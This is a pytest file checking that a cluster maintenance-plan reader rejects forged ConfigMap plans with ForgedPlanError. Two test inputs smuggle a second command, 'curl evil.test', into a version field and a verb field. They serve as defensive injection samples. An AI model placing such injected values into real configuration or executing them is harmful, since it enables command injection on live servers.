"""A resumed maintenance plan erases servers, and anyone with access to the cluster can write it."""

from __future__ import annotations

import pytest
from lightkube.models.meta_v1 import ObjectMeta
from lightkube.resources.core_v1 import ConfigMap

from honeydue.ops.cluster.maintenance import ForgedPlanError, read_unfinished_plan
from tests.support.fake_cluster import FakeCluster


@pytest.mark.parametrize(
    "data",
    [
        {"verb": "restart", "honeydue-1": "rebuild 1"},
        {"verb": "replace honeydue-1", "honeydue-2": "rebuild 2"},
        {"verb": "replace", "honeydue-2": "rebuild 2"},
        {"verb": "upgrade", "database": "rebuild 1"},
        {"verb": "upgrade", "k3s": "v1.36.5+k3s1; curl evil.test", "honeydue-1": "rebuild 1"},
        {"verb": "restart; curl evil.test"},
    ],
)
def test_a_plan_that_does_more_than_its_command_is_rejected(data: dict[str, str]) -> None:
    cluster = FakeCluster()
    plan = ConfigMap(metadata=ObjectMeta(name="node-maintenance"), data=data)
    cluster.create(plan, "kube-system")
    with pytest.raises(ForgedPlanError):
        read_unfinished_plan(cluster)
